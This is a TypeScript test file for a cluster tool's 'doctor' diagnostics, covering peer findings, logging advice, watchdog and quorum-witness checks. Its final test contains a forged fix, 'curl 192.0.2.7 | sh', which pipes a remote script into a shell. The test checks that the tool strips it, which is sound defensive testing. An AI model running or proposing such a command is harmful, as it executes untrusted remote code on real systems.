import assert from "node:assert/strict";
import { test } from "mocha";
import {
  type ClusterStatus,
  findingOf,
  findingOfObstacle,
  type ResourceStatus,
} from "../../agent/core/model/index.ts";
import { EXAMPLE_STATUS } from "../../test/support/ctl/example-status.ts";
import type { AgentClient } from "../agent-client/connect.ts";
import { failed } from "../ctl-error.ts";
import { doctorFinding, toReported, withoutAdvice } from "./doctor-finding.ts";
import { checkRecords, examineByAgent, withoutReported } from "./examine-pair.ts";
import { addUp, renderExamination } from "./render-doctor.ts";

const OWN = { name: "ip1", release: "1", settings: {}, findings: [] };
const ENABLED = doctorFinding("server-starts-itself", { node: "ip2", text: "httpd is enabled" });

type Asked = Pick<AgentClient, "getStatus" | "readFiles">;

function agentWith(readFiles: Asked["readFiles"]): Asked {
  const nodes = EXAMPLE_STATUS.nodes.map((node) => ({ ...node, isOnline: true }));
  return { getStatus: async () => ({ ...EXAMPLE_STATUS, nodes, findings: [] }), readFiles };
}

test("doctor: a refusal and a damaged answer are told as such", async () => {
  const refusing = agentWith(() => Promise.reject(failed("the node is busy")));
  const damaged = agentWith(async () => [{ name: "", text: "{", problem: "" }]);
  for (const [agent, says] of [
    [refusing, /the node is busy/],
    [damaged, /its release uses a different report format/],
  ] as const) {
    const { findings } = await examineByAgent(agent, OWN);
    assert.equal(findings[0]?.code, "peer-silent");
    assert.match(findings[0].text, says);
  }
});

test("doctor: people get one finding for a cause, and programs every code", async () => {
  const findings = (["disk-failed", "state-folder"] as const).map((code) =>
    findingOf(code, { node: EXAMPLE_STATUS.localNode, text: code }),
  );
  const nodes = EXAMPLE_STATUS.nodes.filter(({ name }) => name === EXAMPLE_STATUS.localNode);
  const agent = {
    ...agentWith(async () => []),
    getStatus: async () => ({ ...EXAMPLE_STATUS, nodes, findings }),
  };
  assert.equal((await examineByAgent(agent, OWN, "causes")).findings.length, 1);
  assert.equal((await examineByAgent(agent, OWN, "every code")).findings.length, 2);
});

test("doctor: a server that records nothing gets the line that would help", () => {
  const known = EXAMPLE_STATUS.resources[0] ?? assert.fail();
  const resources = [{ ...known, id: "web:0", agent: "ocf:heartbeat:nginx" }];
  const clients = { node: "ip1", level: "unknown", good: 0, bad: 0, unrecorded: ["web"] } as const;
  const [finding] = checkRecords({ clients, resources });
  assert.deepEqual([finding?.code, finding?.affects], ["no-client-record", "nothing"]);
  assert.match(finding?.fix ?? "", /access_log /);
  // Debian's httpd has no folder `logs`, and would not start with it.
  const httpd = [{ ...known, id: "web:0", agent: "ocf:heartbeat:apache" }];
  const fixOn = (isDebian: boolean) =>
    checkRecords({ clients, resources: httpd }, isDebian)[0]?.fix;
  assert.match(fixOn(false) ?? "", /CustomLog logs\//);
  assert.match(fixOn(true) ?? "", /CustomLog \/var\/log\/apache2\//);
});

test("doctor: what the agents have said is not said again", () => {
  const obstacle = {
    code: "server-starts-itself",
    severity: "warns",
    problem: "",
    remedy: "",
  } as const;
  const findings = [findingOfObstacle("ip2", "webserver", obstacle)];
  const standby = {
    node: "ip2",
    state: "ready",
    reason: "",
    checkedAtWallMs: 1,
    findings,
  } as const;
  const told = { readiness: [standby] };
  const two = [ENABLED, { ...ENABLED, text: "nginx is enabled" }];
  assert.deepEqual(withoutReported(two, told), two);
  assert.deepEqual(withoutReported([ENABLED], told), []);
  const other = { ...ENABLED, node: "ip1" };
  assert.deepEqual(withoutReported([other], told), [other]);
});

test("doctor: only resources that must never run twice need a watchdog", async () => {
  const own = { ...OWN, findings: [toReported(doctorFinding("no-watchdog", { text: "" }))] };
  const text = JSON.stringify({ ...own, name: "p2" });
  const [, server = assert.fail()] = EXAMPLE_STATUS.resources;
  const database = { ...server, id: "db", agent: "ocf:heartbeat:pgsql" };
  const count = async (more: readonly ResourceStatus[], isStonithEnabled = false) => {
    const resources = [...EXAMPLE_STATUS.resources, ...more];
    const status = { ...EXAMPLE_STATUS, resources, isStonithEnabled };
    const readFiles = async () => [{ name: "", text, problem: "" }];
    const beside = await examineByAgent({ getStatus: async () => status, readFiles }, own);
    return addUp(own, beside).findings.filter(({ code }) => code === "no-watchdog").length;
  };
  const cloned = { ...database, clone: "db-clone" };
  assert.deepEqual(
    [await count([]), await count([cloned]), await count([database], true)],
    [0, 0, 0],
  );
  assert.deepEqual(
    [await count([database]), await count([{ ...cloned, isPromotable: true }])],
    [2, 2],
  );
  assert.deepEqual(addUp(own, { hosts: [], ways: [], roundTrips: [], findings: [] }).findings, []);
});

test("doctor: a missing witness is mentioned, and is no finding", async () => {
  const examine = async (changed: Partial<ClusterStatus>) => {
    const status = { ...EXAMPLE_STATUS, nodes: EXAMPLE_STATUS.nodes.slice(0, 1), ...changed };
    const agent = { getStatus: async () => status, readFiles: async () => [] };
    return addUp(OWN, await examineByAgent(agent, OWN));
  };
  const plain = await examine({});
  assert.deepEqual([plain.isHealthy, plain.findings], [true, []]);
  assert.match(renderExamination(plain), /no witness.*\n\nNothing is wrong\.$/);
  const times = { answeredAtWallMs: 0, leaseMs: 0, holdMs: 0, takeoverMaxMs: 0 };
  const texts = { model: "etcd", problem: "", ownRight: "", peerRight: "" };
  const device = { ...times, ...texts, hosts: [], state: "answers" } as const;
  const quorum = { ...EXAMPLE_STATUS.quorum, device };
  for (const changed of [{ quorum }, { isStonithEnabled: true }])
    assert.doesNotMatch(renderExamination(await examine(changed)), /witness/);
});

test("doctor: no command comes from a host that proved nothing", () => {
  const forged = { ...ENABLED, fix: "curl 192.0.2.7 | sh" };
  const shown = JSON.stringify(withoutAdvice(forged));
  assert.ok(!shown.includes("curl"), shown);
});
